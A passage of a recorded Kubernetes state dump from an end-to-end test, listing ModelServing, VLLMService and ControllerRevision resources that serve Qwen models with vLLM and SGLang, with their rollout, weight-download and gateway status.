# Written by hack/record-release.sh
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:43:52Z"
  generation: 2
  name: canary
  namespace: e2e-975f7
  uid: bbde398c-39fa-4619-83a2-ca72cb8302d8
spec:
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 2
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxUnavailable: 1
      partition: 1
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
      workerReplicas: 1
  weights:
    claimName: models
    model: Qwen/Qwen3-14B
status:
  availableReplicas: 2
  conditions:
  - lastTransitionTime: "2027-01-10T03:44:06Z"
    message: no ServingGroup is waiting for revision canary-7446c8968; the partition
      keeps 1 at an earlier revision
    observedGeneration: 2
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:44:06Z"
    message: 2 of 2 ServingGroups are available
    observedGeneration: 2
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:44:06Z"
    message: 2 of 2 ServingGroups are available
    observedGeneration: 2
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:44:06Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 2
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:44:04Z"
    message: claim "models" has Qwen/Qwen3-14B at commit 2222222222222222222222222222222222222222
    observedGeneration: 2
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-10T03:44:06Z"
    message: 2 of 2 ServingGroups are available
    observedGeneration: 2
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: canary-6f88b67c89
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=canary,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: canary-7446c8968
  observedGeneration: 2
  pluginsRecorded: true
  replicas: 2
  roles:
  - name: server
    readyReplicas: 2
    replicas: 2
    updatedReplicas: 1
  servingReplicas: 2
  updateRevision: canary-7446c8968
  updatedReplicas: 1
  weights:
  - claimName: models
    commit: "2222222222222222222222222222222222222222"
    engineFormat: Auto
    lastJobTime: "2027-01-10T03:44:04Z"
    model: Qwen/Qwen3-14B
    revision: main
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    model: Qwen/Qwen3-8B
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:44:06Z"
  generation: 2
  name: downloading
  namespace: e2e-975f7
  uid: c736e024-abc4-48e4-8eea-2666f86ad27a
spec:
  plugins:
  - name: sglang
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
      workerReplicas: 1
  weights:
    claimName: models
    model: Qwen/Qwen3-32B
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:44:08Z"
    message: the rollout is waiting for the weights; 0 of 1 ServingGroups are at revision
      downloading-656bbb98fb
    observedGeneration: 2
    reason: WeightsPending
    status: "True"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:44:08Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 2
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:44:08Z"
    message: Job "downloading-weights-66b543" downloads Qwen/Qwen3-32B to claim "models"
    observedGeneration: 2
    reason: WeightsPending
    status: "True"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:44:08Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 2
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:44:08Z"
    message: Job "downloading-weights-66b543" downloads Qwen/Qwen3-32B to claim "models"
    observedGeneration: 2
    reason: Downloading
    status: "False"
    type: WeightsReady
  - lastTransitionTime: "2027-01-10T03:44:08Z"
    message: Job "downloading-weights-66b543" downloads Qwen/Qwen3-32B to claim "models"
    observedGeneration: 2
    reason: WeightsPending
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: downloading-5d4768b979
  fallbackRevision: downloading-5d4768b979
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=downloading,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: downloading-5d4768b979
  observedGeneration: 2
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 0
  servingReplicas: 1
  updateRevision: downloading-656bbb98fb
  updatedReplicas: 0
  weights:
  - claimName: models
    engineFormat: HuggingFace
    lastJobTime: "2027-01-10T03:44:08Z"
    model: Qwen/Qwen3-32B
    revision: main
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: HuggingFace
    model: Qwen/Qwen3-8B
    revision: main
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:43:50Z"
  generation: 1
  name: sglang-pair
  namespace: e2e-975f7
  uid: 5917e120-d172-4824-a1b4-085a2b87811b
spec:
  gatewayRef:
    host: sglang-pair.example.local
    name: llm
    paths:
    - /v1
    prefillDecode:
      protocol: SGLang
    sectionName: http
  plugins:
  - name: sglang
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: prefill
      replicas: 1
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --tool-call-parser=qwen
            - --reasoning-parser=qwen3
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: decode
      replicas: 1
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:50Z"
    message: no ServingGroup is waiting for revision sglang-pair-655c456dd8
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:43:51Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:43:51Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:43:51Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:43:50Z"
    message: no Gateway controller has reported a status for HTTPRoute "sglang-pair"
      yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-10T03:43:50Z"
    message: asks for host "sglang-pair.example.local" on listener "http" of Gateway
      e2e-975f7/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-10T03:43:50Z"
    message: 'WaitingForGatewayController: no Gateway controller has reported a status
      for HTTPRoute "sglang-pair" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: sglang-pair-655c456dd8
  host:
    admitted: true
    claim: e2e-975f7/llm/http/sglang-pair.example.local
    models:
    - '*'
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=sglang-pair,modelserving.volcano.sh/role-id=prefill-0
  lastServedRevision: sglang-pair-655c456dd8
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: prefill
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  - name: decode
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: sglang-pair-655c456dd8
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:43:48Z"
  generation: 1
  name: vllm-pair
  namespace: e2e-975f7
  uid: 7fbf8240-4e54-47c2-b6c7-5c0d3a9e94c5
spec:
  gatewayRef:
    host: vllm-pair.example.local
    name: llm
    paths:
    - /v1
    prefillDecode:
      protocol: vLLM
    sectionName: http
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  rolloutStrategy:
    rollingUpdateConfiguration:
      maxSurge: 1
      maxUnavailable: 0
    type: ServingGroupRollingUpdate
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: prefill
      replicas: 1
    - entryTemplate:
        spec:
          containers:
          - args:
            - Qwen/Qwen3-0.6B
            - --served-model-name=qwen
            - --enable-auto-tool-choice
            - --tool-call-parser=hermes
            - --reasoning-parser=qwen3
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "0"
              requests:
                nvidia.com/gpu: "0"
      name: decode
      replicas: 1
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:43:48Z"
    message: no ServingGroup is waiting for revision vllm-pair-6c77858f88
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:43:49Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:43:49Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:43:49Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:43:48Z"
    message: no Gateway controller has reported a status for HTTPRoute "vllm-pair"
      yet
    observedGeneration: 1
    reason: WaitingForGatewayController
    status: "False"
    type: RouteReady
  - lastTransitionTime: "2027-01-10T03:43:48Z"
    message: asks for host "vllm-pair.example.local" on listener "http" of Gateway
      e2e-975f7/llm
    observedGeneration: 1
    reason: Claimed
    status: "True"
    type: HostClaimed
  - lastTransitionTime: "2027-01-10T03:43:48Z"
    message: 'WaitingForGatewayController: no Gateway controller has reported a status
      for HTTPRoute "vllm-pair" yet'
    observedGeneration: 1
    reason: RouteNotReady
    status: "False"
    type: Ready
  currentReplicas: 1
  currentRevision: vllm-pair-6c77858f88
  host:
    admitted: true
    claim: e2e-975f7/llm/http/vllm-pair.example.local
    models:
    - '*'
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=vllm-pair,modelserving.volcano.sh/role-id=prefill-0
  lastServedRevision: vllm-pair-6c77858f88
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: prefill
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  - name: decode
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: vllm-pair-6c77858f88
  updatedReplicas: 1
---
apiVersion: workload.serving.volcano.sh/v1alpha1
kind: ModelServing
metadata:
  creationTimestamp: "2027-01-10T03:44:14Z"
  generation: 1
  name: with-draft
  namespace: e2e-975f7
  uid: 17a62385-0dab-4092-9b46-c79fb5ce47c4
spec:
  plugins:
  - name: vllm
    type: BuiltIn
  recoveryPolicy: RoleRecreate
  replicas: 1
  revisionHistoryLimit: 10
  schedulerName: volcano
  template:
    progressDeadlineSeconds: 1800
    restartGracePeriodSeconds: 0
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      replicas: 1
      workerReplicas: 1
  weights:
    additional:
    - include:
      - '*.safetensors'
      - '*.json'
      model: org/tuned
      revision: main
    - model: org/draft
    claimName: models
    model: org/target
status:
  availableReplicas: 1
  conditions:
  - lastTransitionTime: "2027-01-10T03:44:15Z"
    message: no ServingGroup is waiting for revision with-draft-558668fdc9
    observedGeneration: 1
    reason: UpToDate
    status: "False"
    type: UpdateInProgress
  - lastTransitionTime: "2027-01-10T03:44:16Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:44:16Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "False"
    type: Progressing
  - lastTransitionTime: "2027-01-10T03:44:16Z"
    message: the gangs of all ServingGroups are scheduled
    observedGeneration: 1
    reason: GangScheduled
    status: "True"
    type: GangSchedulingReady
  - lastTransitionTime: "2027-01-10T03:44:15Z"
    message: claim "models" has org/target (with 2 more repositories) at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-10T03:44:16Z"
    message: 1 of 1 ServingGroups are available
    observedGeneration: 1
    reason: AllGroupsAvailable
    status: "True"
    type: Ready
  currentReplicas: 1
  currentRevision: with-draft-558668fdc9
  labelSelector: modelserving.volcano.sh/entry=true,modelserving.volcano.sh/name=with-draft,modelserving.volcano.sh/role-id=server-0
  lastServedRevision: with-draft-558668fdc9
  observedGeneration: 1
  pluginsRecorded: true
  replicas: 1
  roles:
  - name: server
    readyReplicas: 1
    replicas: 1
    updatedReplicas: 1
  servingReplicas: 1
  updateRevision: with-draft-558668fdc9
  updatedReplicas: 1
  weights:
  - additional:
    - commit: "0000000000000000000000000000000000000001"
      model: org/draft
      revision: main
    - commit: "0000000000000000000000000000000000000002"
      include:
      - '*.json'
      - '*.safetensors'
      model: org/tuned
      revision: main
    claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-10T03:44:15Z"
    model: org/target
    revision: main
---
apiVersion: aiinfra.example.com/v1alpha1
kind: VLLMService
metadata:
  creationTimestamp: "2027-01-10T03:44:09Z"
  generation: 1
  name: included
  namespace: e2e-975f7
  uid: 92b85b96-6c64-42c8-bf4a-bf333d43e8ca
spec:
  engineArgs:
    dtype: auto
    maxModelLen: 4096
    maxNumSeqs: 8
  image: vllm/vllm-openai:v0.36.0
  modelName: qwen
  modelPath: Qwen/Qwen3-8B
  port: 8000
  replicas: 1
  resources: {}
  weights:
    claimName: models
    include:
    - '*.safetensors'
    - '*.json'
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:44:09Z"
    message: claim "models" has Qwen/Qwen3-8B at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-10T03:44:10Z"
    message: 'Deployment "included": 1 of 1 replicas are updated and available'
    observedGeneration: 1
    reason: RolledOut
    status: "True"
    type: DeploymentReady
  - lastTransitionTime: "2027-01-10T03:44:10Z"
    message: 1 of 1 replicas are Ready
    observedGeneration: 1
    reason: ReplicasReady
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:44:10Z"
    message: 1 of 1 replicas are Ready
    observedGeneration: 1
    reason: Ready
    status: "True"
    type: Ready
  deploymentName: included
  labelSelector: gangway.dev/vllmservice=included
  message: 1 of 1 replicas are Ready
  observedGeneration: 1
  phase: Running
  podDefaults:
    version: 9
  readyReplicas: 1
  replicas: 1
  serviceName: included
  weights:
  - claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: HuggingFace
    include:
    - '*.json'
    - '*.safetensors'
    lastJobTime: "2027-01-10T03:44:09Z"
    model: Qwen/Qwen3-8B
    revision: main
---
apiVersion: aiinfra.example.com/v1alpha1
kind: VLLMService
metadata:
  creationTimestamp: "2027-01-10T03:44:11Z"
  generation: 1
  name: with-adapter
  namespace: e2e-975f7
  uid: f8b0f3c0-da9d-4c2e-bb69-fb53b9307e7b
spec:
  engineArgs:
    dtype: auto
    maxModelLen: 4096
    maxNumSeqs: 8
  image: vllm/vllm-openai:v0.36.0
  modelName: qwen
  modelPath: org/base
  port: 8000
  replicas: 1
  resources: {}
  weights:
    additional:
    - model: org/adapter
    claimName: models
status:
  conditions:
  - lastTransitionTime: "2027-01-10T03:44:12Z"
    message: claim "models" has org/base (with org/adapter) at commit 1111111111111111111111111111111111111111
    observedGeneration: 1
    reason: Downloaded
    status: "True"
    type: WeightsReady
  - lastTransitionTime: "2027-01-10T03:44:14Z"
    message: 'Deployment "with-adapter": 1 of 1 replicas are updated and available'
    observedGeneration: 1
    reason: RolledOut
    status: "True"
    type: DeploymentReady
  - lastTransitionTime: "2027-01-10T03:44:14Z"
    message: 1 of 1 replicas are Ready
    observedGeneration: 1
    reason: ReplicasReady
    status: "True"
    type: Available
  - lastTransitionTime: "2027-01-10T03:44:14Z"
    message: 1 of 1 replicas are Ready
    observedGeneration: 1
    reason: Ready
    status: "True"
    type: Ready
  deploymentName: with-adapter
  labelSelector: gangway.dev/vllmservice=with-adapter
  message: 1 of 1 replicas are Ready
  observedGeneration: 1
  phase: Running
  podDefaults:
    version: 9
  readyReplicas: 1
  replicas: 1
  serviceName: with-adapter
  weights:
  - additional:
    - commit: "0000000000000000000000000000000000000001"
      model: org/adapter
      revision: main
    claimName: models
    commit: "1111111111111111111111111111111111111111"
    engineFormat: Auto
    lastJobTime: "2027-01-10T03:44:11Z"
    model: org/base
    revision: main
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-8B
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 3600
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-8B
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --headless
          - --distributed-timeout-seconds=1800
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    weightsModel: Qwen/Qwen3-8B
  weights:
    claimName: models
    model: Qwen/Qwen3-8B
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}},"workerReplicas":1}]},"weights":{"model":"Qwen/Qwen3-8B","claimName":"models"},"recoveryPolicy":"RoleRecreate","rolloutStrategy":{"type":"ServingGroupRollingUpdate","rollingUpdateConfiguration":{"maxUnavailable":1,"partition":1}},"revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 34f726896151f74d57aaa55988c07920
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-extended-caches: "true"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-10T03:43:53Z"
  labels:
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 6f88b67c89
  name: canary-6f88b67c89
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: bbde398c-39fa-4619-83a2-ca72cb8302d8
  uid: 1e42162b-5077-44cc-b969-f7a3bb5db076
revision: 1
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-14B
          - --port=8000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --distributed-timeout-seconds=1800
          - --enable-prompt-tokens-details
          - --shutdown-timeout=20
          command:
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          ports:
          - containerPort: 8000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 8000
            timeoutSeconds: 5
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 3600
            httpGet:
              path: /health
              port: 8000
            periodSeconds: 1
            timeoutSeconds: 5
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-14B
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --master-addr=$(ENTRY_ADDRESS)
          - --headless
          - --distributed-timeout-seconds=1800
          command:
          - sh
          - -c
          - until getent hosts "$ENTRY_ADDRESS"; do sleep 2; done; exec "$@"
          - wait-for-entry
          - vllm
          - serve
          - $(MODEL_PATH)
          image: vllm/vllm-openai:v0.36.0
          name: vllm
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: vllm
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: vllm/vllm-openai:v0.36.0
            name: vllm
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    weightsModel: Qwen/Qwen3-14B
  weights:
    claimName: models
    model: Qwen/Qwen3-14B
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/rollout: '{"":{"currentRevision":"canary-6f88b67c89","lastServedRevision":"canary-7446c8968"}}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}},"workerReplicas":1}]},"weights":{"model":"Qwen/Qwen3-14B","claimName":"models"},"recoveryPolicy":"RoleRecreate","rolloutStrategy":{"type":"ServingGroupRollingUpdate","rollingUpdateConfiguration":{"maxUnavailable":1,"partition":1}},"revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 0e8663c39bffbbfad458fe5b115f0acd
    gangway.dev/weights-commit: "2222222222222222222222222222222222222222"
    gangway.dev/weights-extended-caches: "true"
    gangway.dev/weights-format: Auto/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-10T03:44:03Z"
  labels:
    modelserving.volcano.sh/name: canary
    modelserving.volcano.sh/revision: 7446c8968
  name: canary-7446c8968
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: canary
    uid: bbde398c-39fa-4619-83a2-ca72cb8302d8
  uid: 26047605-d1f8-4f50-b3e8-1536def1cdfe
revision: 2
---
apiVersion: apps/v1
data:
  roles:
  - entryTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-8B
          - --port=30000
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --dist-init-addr=$(ENTRY_ADDRESS):20000
          - --dist-timeout=1800
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          command:
          - sglang
          - serve
          - $(MODEL_PATH)
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          ports:
          - containerPort: 30000
            name: http
          readinessProbe:
            httpGet:
              path: /health
              port: 30000
            timeoutSeconds: 10
          resources:
            limits:
              nvidia.com/gpu: "1"
          startupProbe:
            failureThreshold: 3600
            httpGet:
              path: /health
              port: 30000
            periodSeconds: 1
            timeoutSeconds: 10
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
    name: server
    workerReplicas: 1
    workerTemplate:
      spec:
        containers:
        - args:
          - --tensor-parallel-size=2
          - --served-model-name=Qwen/Qwen3-8B
          - --nnodes=$(GROUP_SIZE)
          - --node-rank=$(WORKER_INDEX)
          - --dist-init-addr=$(ENTRY_ADDRESS):20000
          - --dist-timeout=1800
          - --host=0.0.0.0
          - --enable-cache-report
          - --enable-metrics
          command:
          - sglang
          - serve
          - $(MODEL_PATH)
          image: lmsysorg/sglang:v1.0.1
          name: sglang
          resources:
            limits:
              nvidia.com/gpu: "1"
          volumeMounts:
          - mountPath: /dev/shm
            name: dshm
        enableServiceLinks: false
        volumes:
        - emptyDir:
            medium: Memory
          name: dshm
  schedulerName: volcano
  source:
    plugins:
    - name: sglang
    roles:
    - entryTemplate:
        metadata: {}
        spec:
          containers:
          - args:
            - --tensor-parallel-size=2
            image: lmsysorg/sglang:v1.0.1
            name: sglang
            resources:
              limits:
                nvidia.com/gpu: "1"
              requests:
                nvidia.com/gpu: "1"
      name: server
      workerReplicas: 1
    weightsModel: Qwen/Qwen3-8B
  weights:
    claimName: models
    model: Qwen/Qwen3-8B
    revision: main
kind: ControllerRevision
metadata:
  annotations:
    gangway.dev/inherited: '{}'
    gangway.dev/role-replicas: '{"server":1}'
    gangway.dev/settings: '{"spec":{"schedulerName":"volcano","template":{"restartGracePeriodSeconds":0,"progressDeadlineSeconds":1800,"roles":[{"name":"server","entryTemplate":{"spec":{"containers":null}},"workerReplicas":1}]},"weights":{"model":"Qwen/Qwen3-8B","claimName":"models"},"recoveryPolicy":"RoleRecreate","revisionHistoryLimit":10}}'
    gangway.dev/source-hash: 251981f2a9f2220841fd0f2ef9cc17eb
    gangway.dev/weights-commit: "1111111111111111111111111111111111111111"
    gangway.dev/weights-extended-caches: "true"
    gangway.dev/weights-format: HuggingFace/
    gangway.dev/weights-without-shell: "true"
  creationTimestamp: "2027-01-10T03:44:06Z"
  labels:
    modelserving.volcano.sh/name: downloading
    modelserving.volcano.sh/revision: 5d4768b979
  name: downloading-5d4768b979
  namespace: e2e-975f7
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: downloading
    uid: c736e024-abc4-48e4-8eea-2666f86ad27a
  uid: 64323109-b67b-4358-a846-bed893be192e
revision: 1
---
apiVersion: apps/v1
data:
